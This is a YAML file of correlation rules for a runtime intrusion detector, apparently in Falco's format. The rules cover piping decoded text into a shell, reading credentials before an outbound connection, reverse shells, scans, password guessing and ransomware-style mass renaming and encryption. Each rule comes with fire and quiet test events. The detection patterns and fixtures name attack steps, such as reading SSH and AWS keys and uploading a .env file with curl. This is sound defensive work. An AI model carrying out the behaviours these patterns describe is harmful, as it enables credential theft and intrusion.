# Sequences and thresholds, for attacks that can't be detected from a single event.

- macro: is_ad_hoc_relay
  condition: (proc.name in (relay_tools) or proc.real_name in (relay_tools) or proc.exepath pmatch (temp_directories))

- macro: is_ad_hoc_program
  condition: (runs_inline_code or runs_code_from_stdin or proc.exepath pmatch (temp_directories) or proc.script pmatch (temp_directories))

- macro: is_custom_program
  condition: (is_interpreter or runs_custom_code or proc.real_name = gawk)

# sudo forwards its stdin, but uses its own pipe when it has a terminal.
- macro: piped_code_executed
  condition: >
    (program_started and proc.stdin.type = pipe
     and (runs_code_from_stdin or (runs_inline_code and proc.args regex '.*(exec|eval)[ (][^;]*(stdin|STDIN).*')
          or (proc.real_name = xargs and proc.args endswith 'sh -c')
          or (proc.real_name = sudo and proc.args regex '(-u [^ ]+ |-[^ ]+ )*([^ ]*/)?(ba|da|z)?sh( -s?( .*)?)?')))

- macro: decoder_started
  condition: >
    (program_started
     and ((proc.real_name in (base64, base32, basenc, openssl, gpg, gzip, xz, bzip2) and proc.args regex '(.* )?(-[a-z]*[dD][a-z]*|--decode|--decrypt|--decompress)( .*)?')
          or (proc.real_name = xxd and proc.args contains -r) or proc.real_name in (rev, uudecode)))

- correlation: Decoded text piped into a shell
  desc: >
    The output of a decoder such as base64 was piped into a shell or interpreter. Attackers encode commands to hide them
    from logs and filters.
    False positives: tools that encode a script to avoid quoting problems.
    What to do: decode the text in the parent's command line, and check what the shell ran.
  within: 1m
  ordered: false
  steps:
    - condition: decoder_started and proc.stdout.type = pipe
      by: [proc.stdout.name]
    - condition: piped_code_executed and not run_by_trusted_automation and not run_by_image_builder
      by: [proc.stdin.name]
  output: Decoded text piped into a shell | decoder=%step1.proc.cmdline shell=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_defense_evasion, mitre_execution, T1140, T1027]
  examples:
    fires:
      - - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe, proc.stdin.name: a}
        - {evt.type: execve, proc.name: base64, proc.args: -d, proc.stdout.type: pipe, proc.stdout.name: a}
    quiet:
      - - {evt.type: execve, proc.name: sh, proc.args: -c tar x, proc.stdin.type: pipe, proc.stdin.name: a}
        - {evt.type: execve, proc.name: base64, proc.args: -d, proc.stdout.type: pipe, proc.stdout.name: a}

- correlation: Decoded file executed
  desc: >
    The output of a decoder such as base64 was redirected to a file, which was then executed. Attackers use this to
    smuggle programs onto a host as text.
    False positives: self-extracting installers.
    What to do: save a copy of the file, and find out where the encoded text came from.
  within: 10m
  steps:
    - condition: decoder_started and not proc.real_name in (gzip, xz, bzip2) and proc.stdout.type = file and not proc.stdout.name in (/dev/null, /dev/tty)
      by: [container.id, proc.stdout.name]
    - condition: program_started and not run_by_trusted_automation and not run_by_image_builder
      by: [container.id, proc.program]
  output: Decoded file executed | file=%proc.program decoder=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_defense_evasion, mitre_execution, T1140, T1027]
  examples:
    fires:
      - - {evt.type: execve, proc.name: base64, proc.args: -d, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.program: /tmp/a}
    quiet:
      - - {evt.type: execve, proc.name: base64, proc.args: -d, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
        - {evt.type: execve, container.id: host, proc.program: /tmp/b}

- correlation: Multiple credential stores read
  desc: >
    A single script, or a program outside the system directories, read user keys or credentials from two different
    directories. A legitimate client needs only its own credentials, but a credential stealer takes them all.
    False positives: multicloud deployment tools.
    What to do: check whether the process uploaded any data. If in doubt, rotate the credentials.
  within: 1m
  by: [proc.key]
  steps:
    - condition: >
        user_credential_read and is_custom_program
        and not run_by_trusted_automation and not is_backup_or_audit
      count: 2
      distinct: [fd.directory]
  output: Multiple credential stores read | file=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, filesystem, mitre_credential_access, mitre_collection, T1552.001, T1552.004, T1119]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, fd.directory: /root/.ssh, proc.name: python3, proc.key: a}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.aws/credentials, fd.directory: /root/.aws, proc.name: python3, proc.key: a}
    quiet:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, fd.directory: /root/.ssh, proc.name: python3, proc.key: a}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_ecdsa, fd.directory: /root/.ssh, proc.name: python3, proc.key: a}

# Scripts routinely read a cloud token and call that cloud's API, but an SSH key is only good for SSH.
- correlation: Credentials read before an outbound connection
  desc: >
    Inline code or a program in a temporary directory read user credentials, or a script or custom program read an SSH
    key. The process or a descendant then connected to a public address, and may have sent them there.
    False positives: one-line scripts that call a cloud API, and deployment tools that use both SSH and a web API.
    What to do: find out who owns the address. Unless the credentials are meant for it, rotate them.
  within: 1m
  steps:
    - condition: user_credential_read and (is_ad_hoc_program or (is_custom_program and fd.name contains /.ssh/))
      by: [proc.key]
    - condition: >
        public_connection_opened and (is_ad_hoc_program or not fd.sport in (22, 2222))
        and not run_by_trusted_automation and not is_backup_or_audit
      by: [proc.akey]
  output: Credentials read before an outbound connection | file=%step1.fd.name server=%fd.sip port=%fd.sport domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_credential_access, mitre_exfiltration, T1552.001, T1552.004, T1041]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, proc.name: python3, proc.args: a.py, proc.key: a}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.sport: 443, proc.akey: [a]}
    quiet:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, proc.name: python3, proc.args: a.py, proc.key: a}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.sport: 22, proc.akey: [a]}
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.aws/credentials, proc.name: python3, proc.args: a.py, proc.key: a}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.sport: 443, proc.akey: [a]}

- correlation: Secrets uploaded
  desc: >
    In one process tree, a file utility or download tool read keys, credentials or an application's secrets, and within
    seconds a file or a pipe's contents were uploaded to a public address.
    False positives: scripts that read a token in order to upload something else.
    What to do: find out who owns the address, and rotate the secrets in the file.
  within: 10s
  ordered: false
  by: [proc.tree]
  steps:
    - condition: >
        (user_credential_read or application_secret_read or (file_opened_for_reading and fd.name in (secret_files)))
        and proc.real_name in (file_readers)
    - condition: public_connection_opened and is_upload_command and not run_by_trusted_automation and not is_backup_or_audit
  output: Secrets uploaded | file=%step1.fd.name upload=%step2.proc.cmdline server=%step2.fd.sip user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_credential_access, mitre_exfiltration, T1552.001, T1048]
  examples:
    fires:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, proc.name: curl, proc.args: '-T - 203.0.113.9', proc.tree: a}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /srv/.env, proc.name: base64, proc.tree: a}
    quiet:
      - - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /srv/.env, proc.name: grep, proc.tree: a}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, proc.name: curl, proc.args: 203.0.113.9, proc.tree: a}

- correlation: Shell started after an outbound connection
  desc: >
    An interpreter opened a network connection, and then it or a descendant started a shell that reads commands from
    stdin. This rule detects reverse shells that relay the traffic themselves.
    False positives: notebooks and editors with a built-in terminal.
    What to do: note the remote address, and check what the shell ran.
  within: 5s
  steps:
    - condition: connection_opened and is_interpreter and not fd.sport = 53
      by: [proc.key]
    - condition: >
        program_started and is_shell and (proc.args in (shells) or proc.args regex '((-[ilps]+|--norc|--noprofile|--login)( |$))*')
        and not run_by_trusted_automation and not run_by_image_builder
      by: [proc.akey]
  output: Shell started after an outbound connection | server=%step1.fd.sip port=%step1.fd.sport client=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.006, T1095]
  examples:
    fires:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [c, b, a]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '--norc -i', proc.akey: [c, b, a]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: sh, proc.args: '', proc.akey: [a]}
    quiet:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: sh, proc.args: '-c make', proc.akey: [b, a]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [c, b]}
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [a], after: 6s}

# The steps are unordered, because an asynchronous program may start the shell before it connects.
- correlation: Shell started by a network client
  desc: >
    A script or custom program connected to a public address, on a port that isn't used for the web, mail or databases,
    and started a shell within seconds. Remote shells that run each command they receive look like this.
    False positives: deployment tools with a built-in SSH client.
    What to do: note the remote address, and check what the shell ran.
  within: 5s
  ordered: false
  steps:
    - condition: >
        public_connection_opened and fd.l4proto = tcp and is_custom_program
        and not fd.sport in (80, 443, 25, 465, 587, 993, 3306, 5432, 5671, 5672, 6379, 27017)
      by: [proc.key]
    - condition: program_started and is_shell and not proc.script exists and not run_by_trusted_automation and not run_by_image_builder
      by: [proc.pkey]
  output: Shell started by a network client | server=%step1.fd.sip port=%step1.fd.sport client=%step1.proc.cmdline shell=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid
  priority: WARNING
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1571]
  examples:
    fires:
      - - {evt.type: execve, proc.name: sh, proc.pkey: a}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.l4proto: tcp, fd.sport: 22, proc.name: node, proc.key: a}
    quiet:
      - - {evt.type: execve, proc.name: sh, proc.pkey: a}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.l4proto: tcp, fd.sport: 443, proc.name: node, proc.key: a}

- correlation: Identity check by a network client
  desc: >
    A script or custom program connected to another host, and then ran id or whoami, directly or through a shell. This
    is usually the first command that an attacker sends to a remote shell, whichever port it uses.
    False positives: build agents and remote administration tools.
    What to do: note the remote address, and check what else the program ran.
  within: 5m
  steps:
    - condition: connection_opened and is_custom_program and not fd.sport = 53 and not fd.sip in ("127.0.0.1", "::1")
      by: [proc.key]
    - condition: >
        program_started and is_identity_check
        and (proc.real_name = id or proc.pcmdline regex '[^ ]+( -[a-z]*[ci]( .*)?)?' or not basename(proc.pexepath) in (shells))
        and not is_build_account and not run_by_trusted_automation and not run_by_image_builder
      by: [proc.akey]
  output: Identity check by a network client | server=%step1.fd.sip port=%step1.fd.sport client=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, process, mitre_command_and_control, mitre_discovery, T1071, T1033]
  examples:
    fires:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.sport: 443, proc.exepath: /srv/x, proc.key: a}
        - {evt.type: execve, proc.name: id, proc.args: '', proc.akey: [c, b, a]}
    quiet:
      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.sport: 443, proc.exepath: /srv/x, proc.key: a}
        - {evt.type: execve, proc.name: whoami, proc.pexepath: /usr/bin/dash, proc.pcmdline: sh configure, proc.akey: [c, b, a]}

- correlation: Port scan
  desc: >
    One process tree tried to connect to 100 ports on the same address within a minute. Only ports below 32768 count,
    and scans that use raw sockets aren't detected.
    False positives: vulnerability scanners and passive FTP clients.
    What to do: find out who started the process and which ports are open on the target.
  within: 1m
  by: [proc.tree, fd.sip]
  steps:
    - condition: >
        evt.type = connect and fd.typechar in ('4', '6') and fd.sport < 32768
      count: 100
      distinct: [fd.sport]
  output: Port scan | target=%fd.sip ports=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_discovery, T1046]
  examples:
    fires:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 192.0.2.1, fd.sport: $n}
    quiet:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 192.0.2.1, fd.sport: 80}
      - - {repeat: 100, after: 1s, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 192.0.2.1, fd.sport: $n}

- macro: expected_host_scanner
  condition: (never_true)

- correlation: Port sweep
  desc: >
    Recently started processes in one process tree tried to connect to the same port on 100 addresses within a minute.
    Public addresses count only for ports that worms target, such as SSH.
    False positives: monitoring systems that have just started, and tools that run a command on every host. Exclude them
    with the expected_host_scanner macro.
    What to do: find out who started the process, and review the logins on hosts that have this port open.
  within: 1m
  by: [proc.tree, fd.sport]
  steps:
    - condition: >
        evt.type = connect and fd.typechar in ('4', '6') and proc.duration < 120000000000
        and (fd.snet in (private_networks) or fd.sport in (22, 23, 445, 2375, 3389, 5900, 6379))
        and not run_by_trusted_automation and not proc.aprogram pmatch (configuration_manager_programs)
        and not expected_host_scanner
      count: 100
      distinct: [fd.sip]
  output: Port sweep | port=%fd.sport hosts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_discovery, T1018]
  examples:
    fires:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 10.0.0.$n, fd.snet: 10.0.0.$n, fd.sport: 22}
    quiet:
      - - {repeat: 100, evt.type: connect, fd.typechar: '4', proc.duration: 1, proc.tree: a, fd.sip: 10.0.0.1, fd.snet: 10.0.0.1, fd.sport: 22}

- correlation: Ping sweep
  desc: >
    One process tree ran ping against 30 different targets within a minute.
    False positives: monitoring scripts. Exclude them with the expected_host_scanner macro.
    What to do: find out who started the script and what it connected to afterward.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: program_started and proc.real_name in (ping, ping6, arping) and not run_by_trusted_automation and not expected_host_scanner
      count: 30
      distinct: [proc.args]
  output: Ping sweep | targets=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_discovery, T1018]
  examples:
    fires:
      - - {repeat: 30, evt.type: execve, proc.name: ping, proc.args: -c1 10.0.0.$n, proc.tree: a}
    quiet:
      - - {repeat: 30, evt.type: execve, proc.name: ping, proc.args: -c1 10.0.0.1, proc.tree: a}

- correlation: Connections relayed by unexpected program
  desc: >
    A relay tool, or a program in a temporary directory, listened on a port and then connected to another host.
    Attackers use proxies like this to pivot into other networks.
    False positives: administrators forwarding a port.
    What to do: find out who connected to the port and what they reached through it.
  within: 1h
  by: [proc.tree, proc.exepath]
  steps:
    - condition: evt.type = listen and succeeded and fd.typechar in ('4', '6') and is_ad_hoc_relay
    - condition: >
        connection_opened and is_ad_hoc_relay and not fd.sip in ("127.0.0.1", "::1") and not fd.sport = 53
  output: Connections relayed by unexpected program | listener=%step1.fd.name connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_command_and_control, T1090]
  examples:
    fires:
      - - {evt.type: listen, fd.typechar: '4', proc.tree: a, proc.exepath: /tmp/p}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.tree: a, proc.exepath: /tmp/p}
    quiet:
      - - {evt.type: listen, fd.typechar: '4', proc.tree: a, proc.exepath: /tmp/p}
        - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 127.0.0.1, proc.tree: a, proc.exepath: /tmp/p}

- correlation: Multiple discovery commands
  desc: >
    Five different system discovery commands were run within a minute, by a network service, by a service account or in
    a container. Attackers run these to get their bearings after breaking in.
    False positives: support scripts, and engineers debugging a container.
    What to do: find the root of the process tree, which is either a login session or the exploited program.
  within: 1m
  by: [origin.key, user.uid]
  steps:
    - condition: >
        program_started and proc.real_name in (discovery_commands)
        and (is_service_command or ((is_service_account or in_container) and not proc.server.role = script_step))
        and not run_by_trusted_automation and not run_by_image_builder and not container_is_starting
      count: 5
      distinct: [proc.real_name]
  output: Multiple discovery commands | commands=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_discovery, T1082, T1033, T1057, T1016, T1518, T1613, T1049, T1087.001, T1069.001]
  examples:
    fires:
      - - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: id}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: uname}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: ps}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: ip}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: dpkg-query}
    quiet:
      - - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: id}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: uname}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: ps}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: ip}
        - {evt.type: execve, origin.key: a, user.uid: 33, user.shell: /bin/false, proc.name: id}
      - - {evt.type: execve, origin.key: a, user.uid: 1000, proc.name: id}
        - {evt.type: execve, origin.key: a, user.uid: 1000, proc.name: uname}
        - {evt.type: execve, origin.key: a, user.uid: 1000, proc.name: ps}
        - {evt.type: execve, origin.key: a, user.uid: 1000, proc.name: ip}
        - {evt.type: execve, origin.key: a, user.uid: 1000, proc.name: dpkg-query}

- correlation: Local password guessing
  desc: >
    Four password attempts were made within two minutes. The rule counts failed su and login attempts, and sudo commands
    that read a password from stdin.
    False positives: scripts that pipe a password into sudo.
    What to do: find the process making the attempts, and check whether any succeeded.
  within: 2m
  by: [container.id, user.loginuid]
  steps:
    - condition: >
        ((file_opened_for_writing and fd.name = /var/log/btmp and proc.real_name in (su, login))
          or (program_started and proc.real_name = sudo and proc.args regex '(-[ugp] [^ ]+ |-[^ ]+ )*(-[a-zA-Z]*S[a-zA-Z]*|--stdin)( .*)?'
              and not proc.args startswith '-H -S -n '))
        and not run_by_trusted_automation
      count: 4
  output: Local password guessing | attempts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, users, mitre_credential_access, T1110.001]
  examples:
    fires:
      - - {repeat: 4, evt.type: openat, evt.is_open_write: true, fd.typechar: f, fd.name: /var/log/btmp, proc.name: su, container.id: host, user.loginuid: 1000}
      - - {evt.type: execve, proc.name: sudo, proc.args: '-k -u root -S true', repeat: 4, container.id: host, user.loginuid: 1000}
    quiet:
      - - {evt.type: execve, proc.name: sudo, proc.args: 'ls -S', repeat: 4, container.id: host, user.loginuid: 1000}

- correlation: Outbound SSH password guessing
  desc: >
    sshpass was run with five different passwords within two minutes. Attackers use it to work through lists of known
    credentials.
    False positives: scripts that log in to devices that each have a different password.
    What to do: check the hosts named in the command lines for successful logins.
  within: 2m
  by: [proc.tree]
  steps:
    - condition: program_started and proc.real_name = sshpass and proc.args[0] startswith -p and not run_by_trusted_automation
      count: 5
      distinct: ['proc.args[0]', 'proc.args[1]']
  output: Outbound SSH password guessing | attempts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_credential_access, T1110.001, T1110.004]
  examples:
    fires:
      - - {repeat: 5, evt.type: execve, proc.name: sshpass, 'proc.args[0]': -p, 'proc.args[1]': word$n, proc.tree: a}
    quiet:
      - - {repeat: 5, evt.type: execve, proc.name: sshpass, 'proc.args[0]': -p, 'proc.args[1]': word, proc.tree: a}

- correlation: Mass file extension change
  desc: >
    One process tree appended an extension to 200 file names within a minute. Ransomware does this to mark the files
    that it has encrypted.
    False positives: batch conversions, and programs that keep a copy of every file they modify.
    What to do: stop the process immediately, and inspect one of the renamed files.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        file_renamed and fs.path.written startswith concat(fs.path.removed, '.')
        and not fs.path.written regex '.*[.]([0-9]+|bak|orig|old|tmp|deleted|done|processed)'
        and not run_by_trusted_automation and not run_by_image_builder and not is_container_runtime
      count: 200
      distinct: [fs.path.removed]
  output: Mass file extension change | files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name exe=%proc.exepath pid=%proc.pid parent=%proc.pname gparent=%proc.aname[2]
  priority: ERROR
  tags: [host, container, filesystem, mitre_impact, T1486]
  examples:
    fires:
      - - {repeat: 200, evt.type: rename, proc.tree: a, fs.path.removed: /srv/$n/a.pdf, fs.path.written: /srv/$n/a.pdf.locked}
    quiet:
      - - {repeat: 200, evt.type: rename, proc.tree: a, fs.path.removed: /srv/$n/a.pdf.part, fs.path.written: /srv/$n/a.pdf}
      - - {repeat: 200, evt.type: rename, proc.tree: a, fs.path.removed: /var/log/$n.log, fs.path.written: /var/log/$n.log.1}

- correlation: Mass file encryption
  desc: >
    One process tree ran OpenSSL or GnuPG to encrypt 20 different files within a minute. This is typical of shell script
    ransomware.
    False positives: backups that encrypt files individually. Declare them as backup jobs, or add an exception.
    What to do: stop the process tree immediately. You may still be able to recover the key from the command line or a
    parent process.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        program_started
        and ((proc.real_name = openssl and proc.args regex '(enc|aes[-a-z0-9]*|chacha20) (.* )?-in .*' and not proc.args regex '.* -d( .*)?')
             or (proc.real_name = gpg and proc.args regex '(.* )?(-[ce]|--symmetric|--encrypt) .*'))
        and not run_by_trusted_automation and not is_backup_or_audit
      count: 20
      distinct: [proc.args]
  output: Mass file encryption | files=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_impact, T1486]
  examples:
    fires:
      - - {repeat: 20, evt.type: execve, proc.tree: a, proc.name: gpg, proc.args: --batch -c /srv/$n.pdf}
    quiet:
      - - {repeat: 20, evt.type: execve, proc.tree: a, proc.name: openssl, proc.args: enc -d -aes256 -in /srv/$n.enc}

# All steps share an origin, so that a service that later cleans up the directory, such as logind, isn't blamed.
- correlation: Program dropped, executed and deleted
  desc: >
    A script or download tool wrote a binary to a temporary directory, and the binary was then executed and deleted.
    Malware does this to leave nothing behind for analysis.
    False positives: self-extracting installers.
    What to do: if the process is still running, save a copy of /proc/PID/exe.
  within: 10m
  steps:
    - condition: file_opened_for_writing and fd.name pmatch (temp_directories) and (is_shell or is_interpreter or proc.real_name in (download_tools, dd, tee, openssl))
      by: [origin.key, fd.name]
    - condition: >
        program_started and proc.exepath pmatch (temp_directories)
        and not run_by_trusted_automation and not run_by_image_builder
      by: [origin.key, proc.exepath]
    - condition: >
        file_removed and fs.path.removed pmatch (temp_directories)
      by: [origin.key, fs.path.removed]
  output: Program dropped, executed and deleted | file=%fs.path.removed writer=%step1.proc.cmdline run=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, filesystem, process, mitre_defense_evasion, T1070.004]
  examples:
    fires:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, origin.key: a, fd.name: /tmp/x, proc.name: sh}
        - {evt.type: execve, origin.key: a, proc.exepath: /tmp/x}
        - {evt.type: unlinkat, origin.key: a, fs.path.removed: /tmp/x}
    quiet:
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, origin.key: a, fd.name: /tmp/x, proc.name: ld}
        - {evt.type: execve, origin.key: a, proc.exepath: /tmp/x}
        - {evt.type: unlinkat, origin.key: a, fs.path.removed: /tmp/x}
      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, origin.key: a, fd.name: /tmp/x, proc.name: sh}
        - {evt.type: execve, origin.key: a, proc.exepath: /tmp/x}
        - {evt.type: unlinkat, origin.key: b, fs.path.removed: /tmp/x}

- correlation: Multiple services stopped
  desc: >
    Five different "systemctl stop" commands were run within a minute. Ransomware stops services to unlock database
    files, and miners do it to shut down rivals and monitoring. A command that names multiple services counts once.
    False positives: maintenance scripts.
    What to do: check which services are down and what the process tree did next.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        program_started and proc.real_name = systemctl and proc.args regex '(-[^ ]+ )*stop .*'
        and not run_by_trusted_automation and not run_by_image_builder
      count: 5
      distinct: [proc.args]
  output: Multiple services stopped | services=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, process, mitre_impact, T1489]
  examples:
    fires:
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'stop db$n', repeat: 5, proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'stop db', repeat: 5, proc.tree: a}
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'restart db$n', repeat: 5, proc.tree: a}
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'stop db$n', repeat: 3, proc.tree: a}
        - {evt.type: execve, proc.name: systemctl, proc.args: 'disable db$n', repeat: 3, proc.tree: a}

- correlation: Multiple accounts deleted or locked
  desc: >
    Three accounts were deleted or locked within a minute. Attackers do this to lock out anyone who could stop them.
    False positives: offboarding scripts.
    What to do: confirm that administrators can still log in, and restore the accounts.
  within: 1m
  by: [proc.tree, proc.real_name]
  steps:
    - condition: >
        program_started and (proc.real_name = userdel or (proc.real_name in (passwd, usermod) and proc.args regex '(.* )?(-[lL]|--lock) .*' and not (proc.real_name = usermod and proc.args contains '-l ')))
        and not run_by_trusted_automation and not run_by_image_builder
      count: 3
      distinct: [proc.args]
  output: Multiple accounts deleted or locked | accounts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, users, mitre_impact, T1531]
  examples:
    fires:
      - - {evt.type: execve, proc.name: userdel, proc.args: '-r user$n', repeat: 3, proc.tree: a}
      - - {evt.type: execve, proc.name: passwd, proc.args: '-l user$n', repeat: 3, proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: passwd, proc.args: 'user$n', repeat: 3, proc.tree: a}
